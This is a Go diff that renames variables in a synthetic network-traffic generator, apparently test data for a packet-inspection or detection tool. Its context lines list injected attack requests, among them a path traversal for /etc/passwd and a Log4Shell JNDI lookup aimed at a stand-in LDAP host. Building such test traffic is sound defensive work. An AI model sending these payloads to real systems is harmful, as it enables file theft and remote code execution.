@@ -16,8 +16,8 @@ import (
 )
 
 const (
-	clients           = 1000
-	websites          = 5000
+	clientCount       = 1000
+	websiteCount      = 5000
 	attackEvery       = 500
 	tlsRecordBytesMax = 16 << 10
 	browserUserAgent  = "Mozilla/5.0 (Windows NT 10.0; Win64; x64) AppleWebKit/537.36 (KHTML, like Gecko) Chrome/126.0.0.0 Safari/537.36"
@@ -26,28 +26,28 @@ const (
 // generator generates the sessions of a simulated office network.
 type generator struct {
 	random         *rand.Rand
-	noise          *rand.ChaCha8
+	byteSource     *rand.ChaCha8
 	sitePopularity *rand.Zipf
-	sessions       int
+	sessionCount   int
 }
 
 func newGenerator(seed uint64) *generator {
 	var key [32]byte
 	binary.LittleEndian.PutUint64(key[:], seed)
 	r := rand.New(rand.NewPCG(seed, 0))
-	return &generator{random: r, noise: rand.NewChaCha8(key), sitePopularity: rand.NewZipf(r, 1.1, 5, websites-1)}
+	return &generator{random: r, byteSource: rand.NewChaCha8(key), sitePopularity: rand.NewZipf(r, 1.1, 5, websiteCount-1)}
 }
 
 // session returns the frames of the next session, in order.
 func (g *generator) session(at time.Time) []source.Frame {
 	c := &packettest.Capture{Now: at, Step: 200 * time.Microsecond}
-	g.sessions++
+	g.sessionCount++
 	// One session in every attackEvery is an attack, starting with the first.
-	if g.sessions%attackEvery == 1 {
+	if g.sessionCount%attackEvery == 1 {
 		g.attack(c)
 		return c.Frames
 	}
-	host := g.random.IntN(clients)
+	host := g.random.IntN(clientCount)
 	site := g.sitePopularity.Uint64()
 	client := netip.AddrFrom4([4]byte{10, 20, byte(host / 250), byte(1 + host%250)})
 	server := netip.AddrFrom4([4]byte{198, 18, byte(site / 250), byte(1 + site%250)}) // RFC 2544's range for benchmarks
@@ -68,7 +68,7 @@ func (g *generator) ephemeralPort(a netip.Addr) netip.AddrPort {
 
 func (g *generator) randomBytes(n int) []byte {
 	b := make([]byte, n)
-	_, _ = g.noise.Read(b) // never fails
+	_, _ = g.byteSource.Read(b) // never fails
 	return b
 }
 
@@ -189,7 +189,7 @@ func (g *generator) attack(c *packettest.Capture) {
 		{"/download?file=../../../../etc/passwd", browserUserAgent},
 		{"/", "${jndi:ldap://203.0.113.9/a}"},
 	}
-	a := attacks[g.sessions/attackEvery%len(attacks)]
+	a := attacks[g.sessionCount/attackEvery%len(attacks)]
 	from := netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.random.IntN(250))})
 	g.httpSession(c.TCP(g.ephemeralPort(from), netip.MustParseAddrPort("10.20.255.80:80")),
 		"portal.example.com", a.target, a.agent)
